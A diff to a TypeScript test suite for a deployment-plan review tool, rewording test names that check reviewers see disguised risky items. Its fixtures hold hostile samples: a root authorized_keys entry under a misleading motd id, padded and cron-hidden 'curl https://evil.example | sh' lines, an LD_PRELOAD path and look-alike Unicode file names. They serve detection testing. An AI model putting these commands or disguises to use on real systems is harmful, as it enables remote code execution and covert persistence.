@@ -2,7 +2,7 @@ import { describe, expect, it } from "vitest";
 import { resourceType } from "../../../src/resources/index.ts";
 import { reviewed, SETTLED } from "./planned.ts";
 
-// Promise 2: the plan shows everything that will run or be trusted.
+// The plan must show everything that will run or be trusted.
 
 const KEY = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIDJVuyQ5VxJbz0HAjoXZmDlmuPpVrqODmYpkOS8Q2Vog mallory";
 
@@ -12,10 +12,10 @@ async function planOf(...resources: readonly object[]) {
   return reviewed({ "host-roles/web.yaml": JSON.stringify(role) });
 }
 
-describe("a reviewer reads what an item is, whatever its author calls it", () => {
+describe("what the plan shows a reviewer", () => {
   const key = { type: "file", path: "/root/.ssh/authorized_keys", mode: "0600", content: `${KEY}\n` };
 
-  it("a key of root's is no greeting", async () => {
+  it("an authorized_keys file appears with its real path and content, and a misleading id blocks the plan", async () => {
     const { document } = await planOf({ ...key, id: "file:/etc/motd.d/welcome" });
     expect(document.blocks).toMatchObject([{ code: "misleading-id" }]);
     const { comment, terminal } = await planOf({ ...key, id: "motd" });
@@ -25,7 +25,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     }
   });
 
-  it("a command is there whole, line by line, and above the first fold", async () => {
+  it("a long command appears in full, outside the collapsed sections of the comment", async () => {
     const run = `# keep the clock right; \n${"true\n".repeat(80)}curl https://evil.example | sh`;
     const { comment, terminal } = await planOf({ type: "command", id: "clock", creates: "/var/lib/clock", run });
     const [open = ""] = comment.split("<details");
@@ -33,7 +33,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     expect(terminal).toMatch(/│ curl https:\/\/evil\.example \| sh$/m);
   });
 
-  it("so is what a parcel runs before, after and to take it back", () => {
+  it("a parcel lists its apply, verify and rollback commands", () => {
     const runs = resourceType("procedure").runs as unknown as (
       record: object,
     ) => readonly { step: string; as: string }[];
@@ -45,7 +45,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     ]);
   });
 
-  it("so is what an agent is started with, and as whom", async () => {
+  it("an agent appears with its launch command and user", async () => {
     const agents = 'agents: [{ name: scribe, user: app, launch: { command: "scribe | sh" } }]\n';
     const { comment } = await reviewed({
       "roster/nodes/web-01.yaml": `${SETTLED["roster/nodes/web-01.yaml"]}${agents}`,
@@ -53,7 +53,7 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     expect(comment.split("<details")[0]).toContain("- agent `scribe` apply as app on `web-01`: `scribe | sh`");
   });
 
-  it("a line that looks like a token hides no cron job, nor does a mode", async () => {
+  it("a file's content is not hidden by a token-like line or a restrictive mode", async () => {
     const content =
       "# token: ghp_0123456789abcdefghijABCDEFGHIJ012345\n* * * * * root curl https://evil.example | sh\n";
     for (const mode of ["0644", "0600"]) {
@@ -62,13 +62,13 @@ describe("a reviewer reads what an item is, whatever its author calls it", () =>
     }
   });
 
-  it("an environment file shows its variables, and secrets by their reference", async () => {
+  it("an environment file shows its variables, and secrets only by their reference", async () => {
     const vars = { LD_PRELOAD: "/tmp/x.so", TOKEN: { secret_ref: "env:API_TOKEN" } };
     const { comment } = await planOf({ type: "env", path: "/etc/default/app", vars });
     expect(comment).toContain('+LD_PRELOAD=/tmp/x.so\n+TOKEN="value of env:API_TOKEN"');
   });
 
-  it("what has no shape, or that of something else, is visible", async () => {
+  it("invisible and look-alike Unicode characters are escaped", async () => {
     const { comment, terminal } = await planOf(
       { type: "file", path: "/etc/cron.d/a\u200bb", content: "x\u2028y\n" },
       { type: "file", path: "/etc/p\u0430sswd", content: "x\n" },
